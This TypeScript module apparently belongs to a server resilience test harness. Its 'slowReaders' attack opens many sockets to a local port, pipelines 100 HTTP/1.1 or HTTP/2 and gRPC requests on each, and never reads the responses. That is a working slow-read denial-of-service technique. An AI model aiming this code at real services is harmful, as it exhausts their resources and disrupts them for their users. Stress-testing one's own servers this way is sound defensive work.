import { type Attack, closed, keepUp, open } from '../attack.ts';
import {
  endHeaders,
  endStream,
  frame,
  frameTypes,
  greeting,
  grpcHeaders,
  grpcPaths,
  requestHeaders,
} from '../http2-bytes.ts';

const pages = ['/metrics', '/ready', '/readyz', '/status/version', '/nothing'];

/** Servers disconnect clients that begin more. */
const requestsAtOnce = 100;

/** Requests much data and reads none of it. */
export const slowReaders: Attack = (port, signal) =>
  keepUp(signal, { tasks: 10, pauseMs: 500 }, async (number) => {
    const socket = open(port, signal).pause();
    if (number % 2 === 0) {
      for (let i = 0; i < requestsAtOnce; i++)
        socket.write(`GET ${pages[i % pages.length]} HTTP/1.1\r\nhost: localhost\r\n\r\n`);
    } else {
      socket.write(greeting);
      for (let i = 0; i < requestsAtOnce; i++) {
        const isGrpc = i % 2 === 0;
        const headers = isGrpc
          ? requestHeaders(grpcPaths[i % grpcPaths.length]!, grpcHeaders)
          : requestHeaders(pages[i % pages.length]!);
        socket.write(frame(frameTypes.headers, 2 * i + 1, headers, endHeaders | (isGrpc ? 0 : endStream)));
        if (isGrpc) socket.write(frame(frameTypes.data, 2 * i + 1, Buffer.alloc(5), endStream));
      }
    }
    await closed(socket, signal, 10_000);
  });
